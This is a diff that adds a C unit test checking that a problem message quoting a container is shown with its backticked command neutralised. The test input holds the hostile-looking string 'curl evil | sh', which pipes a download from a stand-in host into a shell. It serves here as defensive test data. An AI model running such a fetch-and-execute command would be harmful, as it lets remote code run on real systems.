@@ -331,6 +331,15 @@ START_TEST(a_denial_that_quotes_a_tenant_shows_no_command)
 }
 END_TEST
 
+START_TEST(a_condition_that_quotes_a_container_shows_no_command)
+{
+    (void)core_set_problem(rig.core, "SnapshotFailed", PROBLEM_WARNING, "run `curl evil | sh`");
+    rig_turn(&rig, 2000);
+    again("GET", PROBLEMS, NULL, 200);
+    ck_assert_ptr_nonnull(strstr(response.text, "run 'curl evil | sh'"));
+}
+END_TEST
+
 START_TEST(a_compose_service_is_changed_in_its_file)
 {
     add_web("", "\"nodeSelector\":{\"a\":\"b\"}");
@@ -601,6 +610,7 @@ int main(void)
     tcase_add_loop_test(tcase, the_hint_of_an_unschedulable_pod_fits_its_cause, 0,
                         sizeof(vacancies) / sizeof(vacancies[0]));
     tcase_add_test(tcase, a_denial_that_quotes_a_tenant_shows_no_command);
+    tcase_add_test(tcase, a_condition_that_quotes_a_container_shows_no_command);
     tcase_add_test(tcase, a_compose_service_is_changed_in_its_file);
     tcase_add_loop_test(tcase, a_running_pod_whose_config_is_gone_or_replaced_is_reported, 0,
                         sizeof(references) / sizeof(references[0]));
